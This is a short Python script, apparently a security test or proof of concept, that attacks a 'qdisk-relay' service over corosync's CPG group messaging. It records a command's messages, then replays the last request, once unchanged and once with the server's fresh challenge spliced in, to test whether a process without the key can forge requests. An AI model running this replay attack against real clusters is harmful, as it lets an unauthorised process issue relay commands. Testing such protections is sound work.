# SPDX-License-Identifier: BSD-3-Clause
"""Attack qdisk-relay as a process that has access to corosync, but not to its key.

Record the messages of the command in the arguments. Then send its last request again: once unchanged,
and once with the server's current challenge. The offsets are those of struct message in relay.c.
"""
import ctypes as c
import struct
import subprocess
import sys

OK, DISPATCH_ONE, AGREED = 1, 1, 2
CHALLENGE = slice(18, 34)
GROUP = b"qdisk-relay-1"
cpg, handle, messages = c.CDLL("libcpg.so.4"), c.c_uint64(), []


@c.CFUNCTYPE(None, c.c_uint64, c.c_void_p, c.c_uint32, c.c_uint32, c.c_void_p, c.c_size_t)
def deliver(_handle, _group, _node, _pid, data, size):
    messages.append(bytearray(c.string_at(data, size)))


def receive(total):
    while len(messages) < total:
        assert cpg.cpg_dispatch(handle, DISPATCH_ONE) == OK


def send(message):
    data = c.create_string_buffer(bytes(message))
    assert cpg.cpg_mcast_joined(handle, AGREED, struct.pack("PN", c.addressof(data), len(message)), 1) == OK


assert cpg.cpg_initialize(c.byref(handle), struct.pack("PP", c.cast(deliver, c.c_void_p).value, 0)) == OK
assert cpg.cpg_join(handle, struct.pack("I128s", len(GROUP), GROUP)) == OK
subprocess.run(sys.argv[1:], check=True)
receive(4)
request = messages[2]
send(request)
receive(6)
request[CHALLENGE] = messages[5][CHALLENGE]
send(request)
receive(7)
